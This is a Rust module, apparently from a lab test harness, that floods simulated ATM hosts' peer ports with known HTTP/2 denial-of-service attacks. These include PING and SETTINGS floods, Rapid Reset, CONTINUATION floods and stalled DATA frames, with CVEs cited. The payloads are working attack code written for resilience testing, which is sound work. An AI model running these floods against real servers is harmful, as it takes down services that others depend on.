//! Floods a lab's peer ports with known attacks on HTTP/2 servers.

use std::io;
use std::net::SocketAddr;
use std::sync::Arc;
use std::sync::atomic::{AtomicU64, Ordering};
use std::time::{Duration, Instant};

use tokio::io::{AsyncRead, AsyncWrite, AsyncWriteExt};
use tokio::net::TcpStream;
use tokio::time::{sleep, timeout};
use trust::Keys;

use crate::lab::{Lab, LabError, PEER_PORT};
use crate::worker::Worker;

/// The time after which a flood stops automatically.
const FLOOD_MAX: Duration = Duration::from_secs(120);

/// Pause between connections, because the attacker shares its CPUs with the ATMs.
const PAUSE: Duration = Duration::from_millis(1);

/// The attacker keeps each connection for this long.
const HOLD: Duration = Duration::from_secs(1);

/// HTTP/2 frame types and one flag (RFC 9113, section 6).
const DATA: u8 = 0;
const HEADERS: u8 = 1;
const RST_STREAM: u8 = 3;
const SETTINGS: u8 = 4;
const PING: u8 = 6;
const CONTINUATION: u8 = 9;
const END_HEADERS: u8 = 4;

/// A flood from the client's host, which stops when dropped.
#[derive(Debug)]
pub struct Flood {
    connections: Arc<AtomicU64>,
    _worker: Worker,
}

impl Flood {
    /// Starts flooding all ATMs. With `keys`, every second connection uses TLS.
    pub fn start(lab: &Lab, keys: Option<Keys>) -> Result<Self, LabError> {
        let atms = lab.hosts().into_iter().filter(|host| host.is_atm());
        let ports: Vec<SocketAddr> = atms.map(|atm| (atm.address(), PEER_PORT).into()).collect();
        let mut runtime = tokio::runtime::Builder::new_current_thread();
        let runtime = runtime
            .enable_all()
            .build()
            .map_err(LabError::io("start a flood"))?;
        let connections = Arc::new(AtomicU64::new(0));
        let count = Arc::clone(&connections);
        let worker = Worker::start_inside(lab.host("client")?.namespace(), "flood", move |stop| {
            let (attacks, begun) = (attacks().map(Arc::<[u8]>::from), Instant::now());
            let turns = attacks
                .iter()
                .flat_map(|bytes| [(bytes, None), (bytes, keys.as_ref())]);
            runtime.block_on(async {
                for (bytes, keys) in turns.cycle() {
                    if stop.load(Ordering::Relaxed) || begun.elapsed() > FLOOD_MAX {
                        break;
                    }
                    for port in &ports {
                        let (bytes, count) = (Arc::clone(bytes), Arc::clone(&count));
                        tokio::spawn(timeout(HOLD, attack(*port, keys.cloned(), bytes, count)));
                    }
                    sleep(PAUSE).await;
                }
            });
        })?;
        Ok(Self {
            connections,
            _worker: worker,
        })
    }

    /// Returns the number of connections opened so far.
    pub fn connections(&self) -> u64 {
        self.connections.load(Ordering::Relaxed)
    }
}

async fn attack(
    port: SocketAddr,
    keys: Option<Keys>,
    bytes: Arc<[u8]>,
    count: Arc<AtomicU64>,
) -> io::Result<u64> {
    let stream = TcpStream::connect(port).await?;
    count.fetch_add(1, Ordering::Relaxed);
    match keys {
        Some(keys) => send(keys.connect(stream).await?.1, &bytes).await,
        None => send(stream, &bytes).await,
    }
}

async fn send(mut stream: impl AsyncRead + AsyncWrite + Unpin, bytes: &[u8]) -> io::Result<u64> {
    stream.write_all(bytes).await?;
    tokio::io::copy(&mut stream, &mut tokio::io::sink()).await
}

/// Returns the bytes to send for each kind of attack.
fn attacks() -> [Vec<u8>; 8] {
    let http2 = |frames: &dyn Fn(u32) -> Vec<u8>, count: u32| {
        let mut bytes = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n".to_vec();
        bytes.extend(frame(SETTINGS, 0, 0, &[]));
        bytes.extend((0..count).flat_map(|n| frames(2 * n + 1)));
        bytes
    };
    // POST, http and a path of 38 bytes (RFC 7541, appendix A).
    let headers = b"\x83\x86\x04\x26/atm.admin.v1.AdminService/ApplyConfig";
    let call = |stream, then| [frame(HEADERS, END_HEADERS, stream, headers), then].concat();
    let endless_headers = |stream| match stream {
        1 => frame(HEADERS, 0, 1, headers),
        _ => frame(CONTINUATION, 0, 1, b"\x00\x01a\x01b"),
    };
    [
        Vec::new(),
        (0..=255).rev().cycle().take(4096).collect(),
        // The beginning of a ClientHello.
        vec![22, 3, 1, 2, 0, 1, 0, 1, 252, 3, 3],
        // CVE-2019-9512, CVE-2019-9515, CVE-2023-44487 and CVE-2024-27316.
        http2(&|_| frame(PING, 0, 0, &[0; 8]), 5000),
        http2(&|_| frame(SETTINGS, 0, 0, &[]), 5000),
        http2(
            &|id| call(id, frame(RST_STREAM, 0, id, &[0, 0, 0, 8])),
            2000,
        ),
        http2(&endless_headers, 5000),
        // Announces 3 MiB messages, but never sends them.
        http2(&|id| call(id, frame(DATA, 0, id, &[0, 0, 48, 0, 0])), 500),
    ]
}

/// Builds an HTTP/2 frame (RFC 9113, section 4.1).
fn frame(kind: u8, flags: u8, stream: u32, payload: &[u8]) -> Vec<u8> {
    let length = (payload.len() as u64).to_be_bytes();
    [&length[5..], &[kind, flags], &stream.to_be_bytes(), payload].concat()
}
